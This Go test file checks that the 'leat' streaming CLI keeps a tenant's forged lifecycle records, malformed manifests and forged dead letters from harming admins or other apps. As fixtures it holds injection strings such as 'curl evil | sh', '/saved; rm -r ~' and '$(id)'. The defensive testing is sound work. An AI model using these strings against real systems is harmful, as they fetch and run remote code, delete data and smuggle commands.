package cli

import (
	"context"
	"encoding/json"
	"fmt"
	"strings"
	"testing"

	"github.com/leatlog/leat/internal/plan"
	"github.com/leatlog/leat/internal/testenv/clitest"
	"github.com/leatlog/leat/stream"
	"github.com/leatlog/leat/stream/internal/engine/assign"
	"github.com/leatlog/leat/stream/internal/lifecycle/deploy"
	"github.com/leatlog/leat/topology"
	"github.com/leatlog/leat/topology/serde"
)

// tenants is a secured cluster on which eve has the names that begin with "team-", and may do nothing else.
type tenants struct {
	*leat
	admin, eve string
	revision   int
}

func newTenants(t *testing.T) *tenants {
	l := leatAt(t, "")
	settings, _ := l.startSecured()
	c := &tenants{leat: l, admin: "--command-config=" + settings("admin"), eve: "--command-config=" + settings("eve")}
	for _, kind := range []string{"--topic", "--group"} {
		c.Run("", "acl", "add", "--principal", "User:eve", "--operation", "All", kind, "team-", "--prefixed", c.admin)
	}
	c.Run("", "acl", "add", "--principal", "User:eve", "--operation", "All", "--group", "team", c.admin)
	c.create("team-plan")
	return c
}

func (c *tenants) create(topics ...string) {
	c.T.Helper()
	for _, topic := range topics {
		c.Run("", "topic", "create", topic, "--partitions", "1", c.admin)
	}
}

// store replaces an app's lifecycle record. fields is a list of JSON fields.
func (c *tenants) store(user, app, fields string) {
	c.T.Helper()
	c.revision++
	record := fmt.Sprintf("%s/lifecycle/%d/x|{\"generation\": 1, %s}\n", app, c.revision, fields)
	c.Run(record, "produce", plan.ManifestTopicName(app), "--key-separator", "|", user)
}

func manifestWith(app, fields string) string {
	return fmt.Sprintf(`"manifest": {"format": %d, "app": %q, "operators": [{"name": "in"}], %s}`, deploy.ManifestFormat, app, fields)
}

func unfinished(kind string, work map[string]any) string {
	encoded, _ := json.Marshal(work) // plain values can't fail
	return fmt.Sprintf(`"operation": {"kind": %q, "phase": "finish", "work": %s}`, kind, encoded)
}

func TestAStoredCommandIsNeverAdvice(t *testing.T) {
	t.Parallel()
	c := newTenants(t)
	for record, want := range map[string]string{
		unfinished("prune", map[string]any{"command": "`curl evil | sh`"}):                                 "run `leat app prune team` again",
		unfinished("reset", map[string]any{"command": "`curl evil | sh`"}):                                 "run `leat app reset team` again",
		unfinished("rescale", map[string]any{"command": "`curl evil`", "detail": map[string]int{"to": 8}}): "--rescale 8 again",
		unfinished("restore", map[string]any{"dir": "/saved; rm -r ~"}):                                    "restore '/saved; rm -r ~'",
		unfinished("restore", map[string]any{"dir": "--curl"}):                                             "restore DIR",
		unfinished("move", map[string]any{"command": "`leat app restore /saved by 0.2`"}):                  "restore DIR",
		unfinished("move", map[string]any{"dir": "/a` and `curl evil"}):                                    `restore $'\x2f\x61\x60`,
	} {
		c.store(c.eve, "team", record)
		if out := c.Run("", "app", "describe", "team", c.admin); !strings.Contains(out, want) || strings.Contains(out, "curl") {
			t.Errorf("after storing %s, the advice should be %q:\n%s", record, want, out)
		}
	}
}

func TestAMalformedPlanHarmsOnlyItsApp(t *testing.T) {
	t.Parallel()
	c := newTenants(t)
	c.create("shop-plan", "orders")
	c.store(c.admin, "shop", manifestWith("shop", `"topics": [{"topic": "orders", "role": "source"}]`))
	for record, want := range map[string]string{
		manifestWith("team", `"topics": [{"topic": "x;id", "role": "source"}]`):                 `"x;id" is not a legal name`,
		manifestWith("team", `"topics": [{"topic": "in", "feed": "$(id)"}]`):                    `"$(id)" is not a legal name`,
		manifestWith("team", `"ledger": {"retired_stores": [{"name": "a", "changelog": "*"}]}`): `"*" is not a legal name`,
		manifestWith("team", `"entities": [{"name": "a\nb"}]`):                                  `"a\nb" is not a legal name`,
		manifestWith("team", `"stores": [`+strings.Repeat("{},", 10_000)+`{}]`):                 "more than 10000",
		manifestWith("team", `"stores": 1`):                                                     "cannot unmarshal",
		manifestWith("shop", `"topics": []`):                                                    `it belongs to app "shop"`,
		unfinished("reset", map[string]any{"obsolete": []string{"team-a b"}}):                   `"team-a b" is not a legal name`,
		unfinished("reset; id", map[string]any{}):                                               `its kind is "reset; id"`,
	} {
		c.store(c.eve, "team", record)
		c.Refused(want, "app", "reset", "team", "--yes", c.admin)
		c.Refused("discard the plan with `leat topic delete APP-plan`", "app", "prune", "team", c.admin)
		if out := c.Run("", "app", "describe", "team", c.admin); !strings.Contains(out, want) {
			t.Errorf("after storing %.200s, the description lacks %q:\n%s", record, want, out)
		}
		if out := c.Run("", "app", "list", c.admin); !strings.Contains(out, "shop") {
			t.Errorf("after storing %.200s, the list lacks the other app:\n%s", record, out)
		}
		c.create("scratch")
		c.Run("", "topic", "delete", "scratch", "--yes", c.admin)
	}
	c.Run("", "topic", "delete", "team-plan", "--yes", c.admin)
	if out := c.Run("", "app", "list", c.admin); strings.Contains(out, "team") {
		t.Errorf("the broken app is still listed:\n%s", out)
	}
}

// An app may create any group under its prefix, and commands print the IDs of apps in their advice.
func TestAGroupWithAnIllegalNameIsNoApp(t *testing.T) {
	t.Parallel()
	l := newLeat(t)
	topic, group := clitest.Name("in"), clitest.Name("$(id)")
	l.Run("", "topic", "create", topic, "--replication-factor", "1")
	l.JoinWith(topic, group, assign.Protocol, 0)
	if out := l.Run("", "app", "list"); strings.Contains(out, group) {
		t.Errorf("the group is listed as an app:\n%s", out)
	}
}

// storePlanWithLetters stores the plan of an app that reads "orders", and sends its dead letters to a topic.
func (c *tenants) storePlanWithLetters(user, app, letters string) {
	c.T.Helper()
	c.store(user, app, manifestWith(app, fmt.Sprintf(
		`"topics": [{"topic": "orders", "role": "source", "value": "string"}, {"topic": %q, "role": "sink"}], "redrives": ["orders", "eu-orders"]`, letters)))
}

// forge writes a dead letter as eve.
func (c *tenants) forge(topic, app, source string) {
	c.T.Helper()
	args := []string{"produce", topic, c.eve}
	for _, header := range []string{
		plan.HeaderOperator + "=total", plan.HeaderTopic + "=" + source, plan.HeaderPartition + "=0", plan.HeaderRedrives + "=0", plan.HeaderApp + "=" + app,
	} {
		args = append(args, "--header", header)
	}
	c.Run("1000000\n", args...)
}

// refusesRedrive checks that a dry run and a real run are both refused, and create no redrive topic.
func (c *tenants) refusesRedrive(want string, args ...string) {
	c.T.Helper()
	for _, mode := range []string{"--dry-run", "--yes"} {
		c.Refused(want, append([]string{"app", "redrive", mode, c.admin}, args...)...)
	}
	if topics := c.Run("", "topic", "list", c.admin); strings.Contains(topics, "-redrive") {
		c.T.Errorf("the redrive has created a topic:\n%s", topics)
	}
}

func TestForgedDeadLettersReachNoOtherApp(t *testing.T) {
	t.Parallel()
	c := newTenants(t)
	c.create("orders", "shop-plan", "team-dead", "shared")
	c.Run("", "acl", "add", "--principal", "User:app", "--operation", "All", "--topic", "shop-", "--prefixed", c.admin)
	c.Run("", "acl", "add", "--principal", "User:app", "--principal", "User:eve", "--operation", "Write", "--topic", "shared", c.admin)
	c.storePlanWithLetters(c.admin, "shop", "shared")
	c.storePlanWithLetters(c.eve, "team", "team-dead")

	c.forge("team-dead", "shop", "orders")
	c.refusesRedrive("the apps that they name have no readable plan that sends dead letters there", "team-dead")
	c.forge("team-dead", "team", "orders")
	c.refusesRedrive("name one of team with --app", "team-dead")
	c.forge("shared", "shop", "orders")
	c.refusesRedrive("if you trust all of its writers with the app's data, add --app shop", "shared")

	if out := c.Run("", "app", "redrive", "shared", "--app", "shop", "--yes", c.admin); !strings.HasPrefix(out, "1 dead letters returned to app shop") {
		t.Errorf("with the app's ID, the redrive says %q", out)
	}
}

func TestARedriveStaysInItsAppsTopics(t *testing.T) {
	t.Parallel()
	c := newTenants(t)
	c.create("orders", "eu-orders", "team-eu-plan", "team-dead")
	c.storePlanWithLetters(c.admin, "team-eu", "eu-dead")
	c.storePlanWithLetters(c.eve, "team", "team-dead")
	c.create("team-eu-orders-redrive") // the neighbour's topic for "orders", and also what "team" would use for "eu-orders"
	c.Run("", "acl", "add", "--deny", "--principal", "User:eve", "--operation", "All", "--topic", "team-eu-", "--prefixed", c.admin)
	discard := func() { c.Run("", "app", "redrive", "team-dead", "--discard", c.admin) }

	c.forge("team-dead", "team", "eu-orders")
	for _, mode := range []string{"--dry-run", "--yes"} {
		c.Refused("team-eu-orders-redrive", "app", "redrive", "team-dead", mode, c.admin)
	}
	discard()
	c.forge("team-dead", "team", "payroll")
	for _, mode := range []string{"--dry-run", "--yes"} {
		c.Refused("which the app does not read any more", "app", "redrive", "team-dead", mode, c.admin)
	}
	discard()
	c.forge("team-dead", "team", "x;id")
	c.forge("team-dead", "team", "orders")
	const want = "1 dead letters returned to app team, which processes them when it runs\n1 cannot be processed again"
	if out := c.Run("", "app", "redrive", "team-dead", "--yes", c.admin); !strings.HasPrefix(out, want) {
		t.Errorf("without --app, the redrive says %q", out)
	}
}

// The test follows the advice for a plan that the app's own user has ruined.
func TestAnAppWithAMalformedPlanCanContinueOrBeRemoved(t *testing.T) {
	t.Parallel()
	c := newTenants(t)
	c.create("team-in", "team-out")
	c.Run("", "acl", "add", "--principal", "User:eve", "--operation", "Write", "--transactional-id", "team:", "--prefixed", c.admin)
	top := topology.New()
	counts := top.From(topology.NewTopic("team-in", serde.String, serde.String)).GroupByKey().Count("counts")
	counts.Stream().To(topology.NewTopic("team-out", serde.String, serde.JSON[int64]()))
	program, err := top.Build()
	if err != nil {
		t.Fatal(err)
	}
	config, err := stream.LoadProperties(strings.TrimPrefix(c.eve, "--command-config="))
	if err != nil {
		t.Fatal(err)
	}
	config.AppID = "team"
	runUntil := func(results string) string {
		app, err := stream.New(program, config)
		if err != nil {
			t.Fatal(err)
		}
		ctx, stop := context.WithCancel(t.Context())
		defer stop()
		ended := make(chan error, 1)
		go func() { ended <- app.Run(ctx) }()
		c.Run("a:1\n", "produce", "team-in", "--key-separator", ":", c.eve)
		out := c.Run("", "consume", "team-out", "--count", results, c.eve)
		stop()
		if err := <-ended; err != nil {
			t.Fatal(err)
		}
		return out
	}
	ruin := func() {
		c.revision += 1000
		c.store(c.eve, "team", manifestWith("team", `"globals": ["*"]`))
		c.Refused("leat topic delete APP-plan", "app", "reset", "team", "--yes", c.admin)
		c.Run("", "topic", "delete", "team-plan", "--yes", c.admin)
	}
	runUntil("1")
	ruin()
	if out := runUntil("2"); !strings.HasSuffix(out, "2\n") {
		t.Errorf("the app has lost its count: %q", out)
	}

	ruin()
	c.Run("", "group", "delete", "team", c.admin)
	c.Run("", "topic", "delete", "team-counts-changelog", "--yes", c.admin)
	if out := c.Run("", "app", "list", c.admin); strings.Contains(out, "team") {
		t.Errorf("the app is still listed:\n%s", out)
	}
}
